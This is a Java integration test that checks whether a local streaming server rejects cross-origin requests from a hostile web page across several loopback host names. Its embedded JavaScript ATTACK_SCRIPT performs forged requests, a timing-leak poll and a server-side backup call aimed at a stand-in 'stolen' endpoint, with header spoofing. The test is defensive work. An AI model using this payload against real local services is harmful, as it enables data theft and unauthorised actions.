package io.ottla.system;

import static org.assertj.core.api.Assertions.assertThat;
import static org.assertj.core.api.Assumptions.assumeThat;

import com.sun.net.httpserver.HttpServer;
import io.ottla.testkit.Api;
import io.ottla.testkit.Chromium;
import io.ottla.testkit.HangTimeout;
import io.ottla.testkit.ServerProcess;
import java.io.IOException;
import java.net.InetAddress;
import java.net.InetSocketAddress;
import java.net.URI;
import java.nio.file.Path;
import java.util.List;
import java.util.Optional;
import java.util.concurrent.CopyOnWriteArrayList;
import org.junit.jupiter.api.AutoClose;
import org.junit.jupiter.api.Tag;
import org.junit.jupiter.api.Test;
import org.junit.jupiter.api.io.TempDir;

/** Tests that a page of another site cannot use a server without authentication. */
@Tag("soak")
class HostilePageIT {
  /** Each has its own rule in the server. The browser resolves the names to loopback. */
  private static final List<String> HOSTS =
      List.of("localhost", "127.0.0.1", "[::ffff:127.0.0.1]", "ottla.test", "rebound.test");

  /**
   * Joins a group, starts a filtered poll whose duration would reveal an event, and asks the server
   * to send a signed request to the page's site.
   */
  private static final String ATTACK_SCRIPT =
      """
      (async () => {
        const send = (path, options) => fetch('http://AUTHORITY' + path, {mode: 'no-cors', ...options}).catch(() => {});
        const from = encodeURIComponent('s3://stolen?endpoint=http://127.0.0.1:' + location.port);
        for (const options of [{}, {referrerPolicy: 'no-referrer'}, {headers: {'User-Agent': 'curl/8'}}]) {
          await send('/events?topic=payments&group=billing&follow=true&wait_ms=1', options);
          await send('/events?topic=payments&partition=0&wait_ms=1&filter=' + encodeURIComponent('value == 1'), options);
          await send('/backup?from=' + from, options);
          await send('/backup/list?from=' + from, {method: 'POST', ...options});
        }
        return true;
      })()
      """;

  private static final int REQUESTS_PER_ATTACK = 12;

  private final List<String> siteRequests = new CopyOnWriteArrayList<>();
  @AutoClose private ServerProcess server;
  @AutoClose private Api api;

  @TempDir private Path directory;

  @Test
  void pageGetsNothingAtAnyHostButTheConsoleWorks() throws IOException, InterruptedException {
    Optional<Path> browser = Chromium.find();
    assumeThat(browser).as("no Chromium or Chrome on the PATH").isPresent();
    ServerProcess.Command command =
        new TestServer(directory)
            .command("--port=0", "--kafka-port=0", "--data-dir=data", "--allowed-hosts=ottla.test");
    server = ServerProcess.start(command, HangTimeout.DURATION);
    api = new Api(server.url());
    api.post("/cluster", Api.object().put("name", "c1").put("num_brokers", 1)).expect(201);
    api.post("/topic", Api.object().put("name", "payments")).expect(201);
    int port = server.url().getPort();
    HttpServer site = startSite();

    try (Chromium chromium =
        Chromium.start(
            browser.get(),
            directory.resolve("profile"),
            URI.create("http://other.test:" + site.getAddress().getPort() + "/"),
            "--host-resolver-rules=MAP *.test 127.0.0.1")) {
      for (String host : HOSTS) {
        chromium.evaluate(ATTACK_SCRIPT.replace("AUTHORITY", host + ":" + port));
      }

      api.get("/group/billing").expect(404);
      assertThat(siteRequests).noneMatch(path -> path.contains("stolen"));
      assertThat(api.get("/audit?outcome=denied").expect(200).required("entries")).isNotEmpty();
      // The audit log has only ten of these a minute for each address.
      assertThat(api.text("/metrics"))
          .containsPattern(
              "(?m)^ottla_http_problems_total\\{code=\"forbidden_origin\"} %d(\\.0)?$"
                  .formatted(HOSTS.size() * REQUESTS_PER_ATTACK));

      chromium.open(URI.create("http://ottla.test:" + port + "/console"));
      assertThat(chromium.evaluate("fetch('/topic').then(response => response.status)").asInt())
          .isEqualTo(200);
    } finally {
      site.stop(0);
    }
  }

  private HttpServer startSite() throws IOException {
    HttpServer site =
        HttpServer.create(new InetSocketAddress(InetAddress.getLoopbackAddress(), 0), 0);
    site.createContext(
        "/",
        exchange -> {
          try (exchange) {
            siteRequests.add(exchange.getRequestURI().toString());
            exchange.getResponseHeaders().add("Content-Type", "text/html");
            exchange.sendResponseHeaders(200, -1);
          }
        });
    site.start();
    return site;
  }
}
